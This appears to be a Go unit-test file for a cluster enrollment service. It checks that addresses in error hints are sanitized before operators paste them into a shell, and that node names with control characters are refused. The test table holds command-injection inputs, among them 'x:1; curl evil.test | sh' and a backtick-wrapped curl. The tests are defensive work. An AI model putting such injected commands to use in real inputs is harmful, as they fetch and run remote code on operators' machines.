package enroll

import (
	"strings"
	"testing"
)

// Operators copy the advice into a shell, so it must not contain untrusted text.
func TestRefusalSanitizesAddresses(t *testing.T) {
	for address, want := range map[string]struct{ applicant, member string }{
		"10.0.0.4:9094":              {"10.0.0.4:9094", "10.0.0.4:9094"},
		"[2001:db8::4]:9094":         {"[2001:db8::4]:9094", "'[2001:db8::4]:9094'"},
		"am-0.svc:9094":              {"IP:PORT", "am-0.svc:9094"},
		"--flag:1":                   {"IP:PORT", "IP:PORT"},
		"x:1; curl evil.test | sh":   {"IP:PORT", "IP:PORT"},
		"[fe80::1%`curl evil`]:9094": {"IP:PORT", "IP:PORT"},
		"":                           {"IP:PORT", "IP:PORT"},
	} {
		e := &refusal{reason: reasonUnlisted, applicant: address, member: address}
		if !strings.Contains(e.Error(), "address "+want.applicant+" is") || !strings.Contains(e.Hint(), "raft join "+want.member+" --join-token-file") {
			t.Errorf("address %q: got %q with the hint %q, want the addresses %v", address, e, e.Hint(), want)
		}
	}
}

func TestNameWithControlCharactersIsRefused(t *testing.T) {
	err := (&Server{}).handleRequest(t.Context(), applicant{request: request{Node: "n4", Name: "n4\nNode is well"}})
	if err == nil || !strings.Contains(err.Error(), "control character") {
		t.Errorf("handleRequest() = %v, want an error about a control character", err)
	}
}
